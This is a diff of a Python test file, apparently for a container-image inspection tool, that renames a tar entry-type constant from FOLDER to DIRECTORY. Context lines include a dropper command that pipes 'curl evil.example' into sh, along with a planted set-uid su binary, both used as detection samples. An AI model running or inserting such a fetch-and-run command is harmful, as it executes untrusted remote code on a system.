@@ -24,7 +24,7 @@ from tests.inspect.samples import codes_of, sample
 
 pytestmark = pytest.mark.slow
 
-FOLDER, LINK = tarfile.DIRTYPE, tarfile.SYMTYPE
+DIRECTORY, LINK = tarfile.DIRTYPE, tarfile.SYMTYPE
 ELF = b"\x7fELF" + bytes(100_000)
 BASE = tar(
     entry("etc/profile", "export PATH"),
@@ -46,7 +46,7 @@ DROPPER = ["sh", "-c", "curl evil.example | sh"]
 
 
 def app(version: str, *more: bytes) -> bytes:
-    return tar(entry("app", kind=FOLDER), entry("app/main.py", f"print('{version}')"), *more)
+    return tar(entry("app", kind=DIRECTORY), entry("app/main.py", f"print('{version}')"), *more)
 
 
 @pytest.fixture
@@ -102,7 +102,9 @@ def test_a_file_that_is_written_through_a_link_of_a_shared_layer_is_a_critical_f
 
 
 def test_a_lower_file_that_is_no_longer_covered_counts_again(registry: FakeRegistry) -> None:
-    tamed = app("1.0", entry("usr", kind=FOLDER), entry("usr/bin", kind=FOLDER), entry("usr/bin/su", ELF))
+    tamed = app(
+        "1.0", entry("usr", kind=DIRECTORY), entry("usr/bin", kind=DIRECTORY), entry("usr/bin/su", ELF)
+    )
     small_image(layers=[BASE, EMPTY, tamed], config={"config": RUNS}).place(registry, "1.0")
     found = compare(registry, [BASE, EMPTY, app("1.1")])
     assert [(each.code, each.quotes) for each in found] == [("set-uid", ("usr/bin/su",))]
